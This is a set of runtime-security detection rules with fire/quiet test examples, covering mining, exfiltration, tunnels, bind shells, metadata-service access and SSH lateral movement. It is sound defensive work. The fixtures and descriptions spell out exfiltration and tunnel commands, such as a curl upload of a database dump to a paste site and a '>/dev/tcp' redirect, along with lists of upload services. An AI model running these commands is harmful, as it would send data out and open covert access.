# Unexpected network connections and listeners.

# This rule must precede "Unexpected outbound connection", which matches the same events and would shadow it.
- rule: Connection to a mining pool port
  desc: >
    A user's script, or a program in a container or outside the system directories, connected to a public address on a
    common mining pool port. Miners often change their name but keep the port.
    False positives: game and chat services that use the same ports.
    What to do: check the process for high CPU usage, which is typical of miners.
  condition: >
    (connection_opened or address_changed)
    and fd.sport in (mining_pool_ports)
    and not fd.snet in (private_networks)
    and (in_container or runs_custom_code)
  output: Connection to a mining pool port | connection=%fd.name domain=%fd.sip.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
  priority: ERROR
  tags: [host, container, network, mitre_impact, mitre_command_and_control, T1496, T1571]
  overlaps: [Detect outbound connections to common miner pool ports]
  examples:
    fires:
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, fd.sport: 3333, proc.name: kthreadd2, proc.exepath: /var/tmp/.x/kthreadd2, container.id: host}
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, fd.sport: 3333, proc.exepath: /usr/src/mounted, proc.is_installed: false, container.id: host}
    quiet:
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, fd.sport: 443, proc.name: kthreadd2, proc.exepath: /var/tmp/.x/kthreadd2, container.id: host}
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, fd.snet: 10.0.0.7, fd.sport: 3333, proc.name: app, proc.exepath: /srv/app, container.id: host}

# Processes whose connections to public addresses are monitored. To use the rule as an allowlist, override this macro
# with (in_container), or with (succeeded) to cover every process.
- macro: is_egress_monitored
  condition: >
    (is_shell or proc.real_name in (non_network_programs) or proc.exepath pmatch (temp_directories)
     or (is_service_command and (proc.real_name in (relay_tools) or runs_inline_code or is_upload_command or proc.args rcontains '://[0-9.]{7}')))

- rule: Unexpected outbound connection
  desc: >
    A shell, file utility or program in a temporary directory connected to a public address, or a network service did so
    through a relay tool, inline code, a file upload or a URL without a hostname. This may be data exfiltration or
    command-and-control traffic.
    False positives: custom agents, and scripts that use the shell's network redirection. Add their destinations to
    expected_outbound_networks, or add an exception. The is_egress_monitored macro defines which processes are
    monitored.
    What to do: find out who owns the address, and investigate the parent process.
  condition: >
    (connection_opened or address_changed)
    and is_egress_monitored
    and has_public_destination
    and not fd.snet in (expected_outbound_networks)
    and not fd.sport = 53
  output: Unexpected outbound connection | connection=%fd.name domain=%fd.sip.name protocol=%fd.l4proto user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
  priority: WARNING
  tags: [host, container, network, mitre_command_and_control, mitre_exfiltration, T1071, T1041]
  examples:
    fires:
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, fd.sport: 443, fd.name: '10.0.0.5:40112->203.0.113.9:443', proc.name: bash}
      - {evt.type: connect, evt.rawres: -115, evt.res: EINPROGRESS, fd.typechar: '4', fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, fd.sport: 8443, proc.name: upd, proc.exepath: /tmp/upd}
    quiet:
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '6', fd.sip: '::', fd.snet: '::', proc.name: gawk}
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '6', proc.name: gawk}
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.1.2.3, fd.snet: 10.1.2.3, fd.sport: 443, proc.name: bash}
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, fd.snet: 203.0.113.9, fd.sport: 443, proc.name: apt, proc.exepath: /usr/bin/apt}

- macro: is_installed_application
  condition: (proc.script exists and proc.is_installed = true and not origin.kind in (login, exec, job))

- rule: Interpreter listening on an unusual port
  desc: >
    An interpreter (such as Python, Perl, Ruby, PHP or Node.js), shell, relay tool or program in a temporary directory
    is listening on an unusual port that other hosts can reach. This is typical of bind shells and ad hoc file servers.
    False positives: applications that use a custom port. Add the port to expected_interpreter_ports, or add an
    exception.
    What to do: check the command line and the user. Don't connect to the port.
  condition: >
    evt.type = listen and succeeded and fd.typechar in ('4', '6')
    and (is_interpreter or is_shell or proc.real_name in (relay_tools) or proc.exepath pmatch (temp_directories))
    and not fd.sip in ("127.0.0.1", "::1")
    and not fd.sport in (expected_interpreter_ports)
    and not is_installed_application and not in_build_container
  output: Interpreter listening on an unusual port | socket=%fd.name port=%fd.sport user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
  priority: NOTICE
  tags: [host, container, network, mitre_command_and_control, mitre_persistence, T1571, T1059]
  examples:
    fires:
      - {evt.type: listen, fd.typechar: '4', fd.sip: 0.0.0.0, fd.sport: 31337, proc.name: python3, proc.exepath: /usr/bin/python3.11}
      - {evt.type: listen, fd.typechar: '6', fd.sip: '::', fd.sport: 4444, proc.name: nc, proc.exepath: /usr/bin/nc.openbsd}
    quiet:
      - {evt.type: listen, fd.typechar: '4', fd.sip: 0.0.0.0, fd.sport: 8000, proc.name: python3, proc.exepath: /usr/bin/python3.11}
      - {evt.type: listen, fd.typechar: '4', fd.sip: 127.0.0.1, fd.sport: 31337, proc.name: python3, proc.exepath: /usr/bin/python3.11}
      - {evt.type: listen, fd.typechar: '4', fd.sip: 0.0.0.0, fd.sport: 22, proc.name: sshd, proc.exepath: /usr/sbin/sshd}

- rule: Cloud metadata service contacted by unexpected program
  desc: >
    A shell, file transfer or relay tool, network service's inline code or program in a temporary directory connected to
    the cloud metadata service, which issues the instance's credentials. An application's own SDK isn't reported, and
    neither is server-side request forgery (SSRF) in that application.
    False positives: startup scripts.
    What to do: review the instance's role, and check whether its credentials are being used from other addresses.
  condition: >
    (connection_opened or address_changed)
    and fd.sip in (cloud_metadata_addresses)
    and (is_shell or proc.real_name in (file_transfer_tools, relay_tools) or proc.exepath pmatch (temp_directories) or proc.script pmatch (temp_directories)
         or (proc.server.role = command and runs_inline_code))
    and not run_by_configuration_manager
    and not (is_infrastructure and not proc.server.role = command)
  output: Cloud metadata service contacted by unexpected program | connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
  priority: WARNING
  tags: [host, container, network, mitre_credential_access, mitre_discovery, T1552.005]
  overlaps: [Contact EC2 Instance Metadata Service From Container, Contact cloud metadata service from container]
  examples:
    fires:
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 169.254.169.254, fd.sport: 80, proc.name: curl, proc.exepath: /usr/bin/curl, container.id: 0123456789ab}
    quiet:
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 169.254.169.254, fd.sport: 80, proc.name: python3, proc.exepath: /usr/bin/python3.13, container.id: 0123456789ab}
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 169.254.169.254, fd.sport: 80, proc.name: amazon-ssm-agen, proc.exepath: /usr/bin/amazon-ssm-agent, container.id: host}
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 169.254.1.1, fd.sport: 80, proc.name: curl, proc.exepath: /usr/bin/curl, container.id: 0123456789ab}

- rule: Network reconnaissance tool started
  desc: >
    A network scanner, sniffer or spoofing tool was started. Attackers use these tools to map the network.
    False positives: network administrators and scheduled scans.
    What to do: identify the login user, and confirm that the scan was planned.
  condition: program_started and proc.real_name in (network_reconnaissance_tools) and proc.real_name != fping and not run_by_trusted_automation
  output: Network reconnaissance tool started | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
  priority: WARNING
  tags: [host, container, network, process, mitre_discovery, mitre_credential_access, T1046, T1040]
  overlaps: [Launch Suspicious Network Tool in Container, Launch Suspicious Network Tool on Host]
  examples:
    fires:
      - {evt.type: execve, proc.name: nmap, proc.cmdline: nmap -sn 10.0.0.0/24}
    quiet:
      - {evt.type: execve, proc.name: ping, proc.cmdline: ping -c1 10.0.0.1}

# SOCK_RAW and SOCK_PACKET, each alone and with SOCK_NONBLOCK, SOCK_CLOEXEC or both.
- list: raw_socket_types
  items: [3, 2051, 524291, 526339, 10, 2058, 524298, 526346]

- rule: Raw socket opened by unexpected program
  desc: >
    A script, or a program outside the system directories, opened a raw or packet socket on the host. This lets it sniff
    and forge other processes' traffic, or listen for commands without an open port.
    False positives: monitoring scripts that send pings.
    What to do: save a copy of the program, and list the sockets with "ss --raw --packet --processes".
  condition: >
    evt.type = socket and succeeded and not in_container
    and (evt.arg.domain contains AF_PACKET or (evt.arg.domain contains AF_INET and evt.arg.type in (raw_socket_types)))
    and (is_interpreter or runs_custom_code)
    and not run_by_trusted_automation and not is_container_runtime
  output: Raw socket opened by unexpected program | domain=%evt.arg.domain type=%evt.arg.type protocol=%evt.arg.proto user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, network, mitre_credential_access, mitre_command_and_control, T1040, T1205.002]
  examples:
    fires:
      - {evt.type: socket, evt.arg.domain: AF_INET, evt.arg.type: '3', proc.name: x, proc.exepath: /tmp/x, container.id: host}
      - {evt.type: socket, evt.arg.domain: AF_PACKET, proc.exepath: /usr/src/mounted, proc.is_installed: false, container.id: host}
    quiet:
      - {evt.type: socket, evt.arg.domain: AF_INET, evt.arg.type: '1', proc.name: x, proc.exepath: /tmp/x, container.id: host}
      - {evt.type: socket, evt.arg.domain: AF_PACKET, proc.name: dhclient, proc.exepath: /usr/sbin/dhclient, container.id: host}

- rule: SSH connection from a service account
  desc: >
    A service account, or a network service's command, connected to an SSH port. Attackers use stolen keys to move
    laterally.
    False positives: replication, backups and deployments over SSH.
    What to do: review the logins on the destination host, and find out which key was used.
  condition: >
    connection_opened and fd.sport = 22 and (is_service_account or is_service_command)
  output: SSH connection from a service account | connection=%fd.name domain=%fd.sip.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_lateral_movement, T1021.004]
  examples:
    fires:
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, fd.sport: 22, user.uid: 33, user.shell: /bin/false}
    quiet:
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, fd.sport: 22, user.name: ann}
      - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, fd.sport: 443, user.uid: 33, user.shell: /bin/false}

- rule: SSH agent used by another account
  desc: >
    A service account, or a root process outside a login session, connected to a forwarded SSH agent's socket. The
    process can then log in anywhere that the SSH agent's owner can.
    False positives: deployment tools that share an SSH agent.
    What to do: identify the socket's owner, end their session, and review their logins on other hosts.
  condition: >
    evt.type = connect and succeeded and fd.typechar = u and fd.name glob '*/ssh-*/agent.*'
    and (is_service_account or (user.uid = 0 and user.loginuid = -1 and not in_container and not origin.kind = login))
  output: SSH agent used by another account | socket=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_lateral_movement, T1563.001]
  examples:
    fires:
      - {evt.type: connect, fd.typechar: u, fd.name: 'ffff1->ffff2 /tmp/ssh-Xa1/agent.812', user.uid: 33, user.shell: /bin/false}
      - {evt.type: connect, fd.typechar: u, fd.name: 'ffff1->ffff2 /tmp/ssh-Xa1/agent.812', user.uid: 0, user.loginuid: -1}
    quiet:
      - {evt.type: connect, fd.typechar: u, fd.name: 'ffff1->ffff2 /tmp/ssh-Xa1/agent.812', user.uid: 0, user.loginuid: 0}

- rule: Network tunnel opened
  desc: >
    SSH was started with a reverse tunnel, SOCKS proxy or tunnel device; a tunneling tool was run from a login session,
    scheduled job or network service; or a program in a temporary directory opened a tunnel device. A tunnel can let
    outsiders reach the network behind the firewall.
    False positives: administrators and remote support.
    What to do: find out who owns the remote end, and kill the process.
  condition: >
    ((program_started and proc.real_name in (ssh, autossh) and proc.args regex '(.* )?-[46ACNTfgnqv]*[RDw] ?[][0-9*a-z.:]*[0-9].*')
      or (program_started and proc.real_name in (chisel, frpc, ngrok, gost, gs-netcat, iodine, tmate, cloudflared) and (origin.kind in (login, job) or is_service_command))
      or (file_opened_for_writing and fd.name = /dev/net/tun and proc.exepath pmatch (temp_directories)))
    and not run_by_trusted_automation
  output: Network tunnel opened | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_command_and_control, T1572]
  examples:
    fires:
      - {evt.type: execve, proc.name: ssh, proc.args: '-fNR 2222:localhost:22 x@203.0.113.9'}
      - {evt.type: execve, proc.name: ssh, proc.args: '-D1080 host'}
      - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fd.name: /dev/net/tun, proc.exepath: /tmp/x}
      - {evt.type: execve, proc.name: chisel, proc.args: 'client 203.0.113.9 R:socks', origin.kind: login}
    quiet:
      - {evt.type: execve, proc.name: cloudflared, proc.args: 'tunnel run', origin.kind: service}
      - {evt.type: execve, proc.name: ssh, proc.args: '-L 5432:db:5432 host'}
      - {evt.type: execve, proc.name: ssh, proc.args: 'host ls -R /srv'}

- list: anonymous_services
  items: [
    pastebin.com, paste.ee, dpaste.com, termbin.com, 0x0.st, transfer.sh, temp.sh, //file.io, gofile.io, bashupload.com, catbox.moe,
    webhook.site
    ]

- rule: Data transfer via an anonymous web service
  desc: >
    A file transfer or relay tool was pointed at a service where anyone can upload and download data. Attackers stage
    commands and stolen files on these services because firewalls allow them. The rule matches the service's name only
    in the command line.
    False positives: users sharing a log.
    What to do: check what was uploaded or downloaded, and investigate the parent process.
  condition: >
    program_started and (proc.real_name in (file_transfer_tools, relay_tools))
    and proc.args icontains anyof (anonymous_services)
  output: Data transfer via an anonymous web service | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_exfiltration, mitre_command_and_control, T1567, T1102]
  examples:
    fires:
      - {evt.type: execve, proc.name: curl, proc.args: '-F file=@db.sql https://0x0.st'}
      - {evt.type: execve, proc.name: nc, proc.args: 'termbin.com 9999'}
    quiet:
      - {evt.type: execve, proc.name: curl, proc.args: 'https://profile.io/a'}

- rule: Sensitive directory archived to a pipe or socket
  desc: >
    In a login session, an archive of /etc, a home directory or a key directory was written to a pipe or socket. The
    archive can leave the host without ever touching the disk.
    False positives: backups that another host pulls over SSH.
    What to do: check the login's source address, and assume that whoever controls it has the secrets in the directory.
  condition: >
    program_started and proc.real_name in (tar, cpio, zip) and origin.kind = login and proc.stdout.type in (pipe, unix, ipv4, ipv6)
    and ((proc.real_name = zip and proc.args regex '(-[^ ]+ )*- .*')
         or (proc.real_name in (tar, cpio) and proc.args regex '(.* )?(-?[a-z]*c[a-z]*|--create)( .*)?' and not proc.args regex '(.* )?(-?[a-z]*f |--file[ =])[^-].*'))
    and (proc.args regex '.* ((/|-C / )(etc|root|home)|/home/[^/ ]+|/etc/ssh|[^ ]*[.](ssh|aws|kube|gnupg)[^ ]*)/?( .*)?' or proc.cwd in (/etc/, /root/.ssh/))
    and not run_by_trusted_automation and not is_backup_or_audit
  output: Sensitive directory archived to a pipe or socket | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, network, mitre_exfiltration, mitre_collection, T1048, T1560.001]
  examples:
    fires:
      - {evt.type: execve, proc.name: tar, proc.args: czf - /etc, origin.kind: login, proc.stdout.type: pipe}
      - {evt.type: execve, proc.name: zip, proc.args: '-r - /home/ann', origin.kind: login, proc.stdout.type: pipe}
      - {evt.type: execve, proc.name: cpio, proc.args: '-oc', proc.cwd: /etc/, origin.kind: login, proc.stdout.type: pipe}
    quiet:
      - {evt.type: execve, proc.name: tar, proc.args: czf /srv/etc.tgz /etc, origin.kind: login, proc.stdout.type: pipe}

- rule: File contents redirected to a network connection
  desc: >
    A file utility was started with a network connection as its stdout, as in "cat FILE >/dev/tcp/HOST/PORT". This
    exfiltrates data without a file transfer tool.
    False positives: scripts that send a file to a printer or metrics collector.
    What to do: note the remote address, and check the command line to see which file was sent.
  condition: >
    program_started and proc.stdout.type in (ipv4, ipv6) and proc.real_name in (cat, dd, tar, gzip, xz, zstd, base64, head, tail)
    and ((proc.args != '' and not proc.args contains /dev/null) or (proc.stdin.type = file and not proc.stdin.name startswith /dev/))
    and not is_socket_activated and not run_by_trusted_automation and not is_backup_or_audit
  output: File contents redirected to a network connection | connection=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_exfiltration, T1048.003]
  examples:
    fires:
      - {evt.type: execve, proc.name: cat, proc.args: '/srv/shop.sql', proc.stdout.type: ipv4}
    quiet:
      - {evt.type: execve, proc.name: cat, proc.args: '', proc.stdin.type: file, proc.stdin.name: /dev/null, proc.stdout.type: ipv4}
      - {evt.type: execve, proc.name: cat, proc.args: '/srv/shop.sql', proc.stdout.type: pipe}

- rule: Data uploaded by a network service's command
  desc: >
    A service that accepts connections ran a command, which sent a sizable amount of data to a public address or a proxy.
    Attackers copy databases and files out this way.
    False positives: backups and deployments that are started through a web interface. Add their destinations to
    expected_outbound_networks.
    What to do: find out who owns the address. The incident's timeline shows how much was sent.
  condition: sizable_upload and is_service_command and not is_backup_or_audit
  output: Data uploaded by a network service's command | server=%fd.sip port=%fd.sport domain=%fd.sip.name bytes=%evt.rawarg.total tree_bytes=%evt.rawarg.tree_total user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, upload, mitre_exfiltration, T1041, T1048]
  examples:
    fires:
      - {evt.type: upload, fd.snet: 203.0.113.9, evt.rawarg.total: 2000000, proc.server.role: command}
      - {evt.type: upload, fd.snet: 10.0.0.7, fd.sport: 3128, evt.rawarg.total: 9000, evt.rawarg.tree_total: 2000000, proc.server.role: command}
    quiet:
      - {evt.type: upload, fd.snet: 203.0.113.9, evt.rawarg.total: 9000, evt.rawarg.tree_total: 9000, proc.server.role: command}
      - {evt.type: upload, fd.snet: 10.0.0.7, fd.sport: 5432, evt.rawarg.total: 2000000, proc.server.role: command}
      - {evt.type: upload, fd.snet: 203.0.113.9, evt.rawarg.total: 2000000, proc.server.role: server}
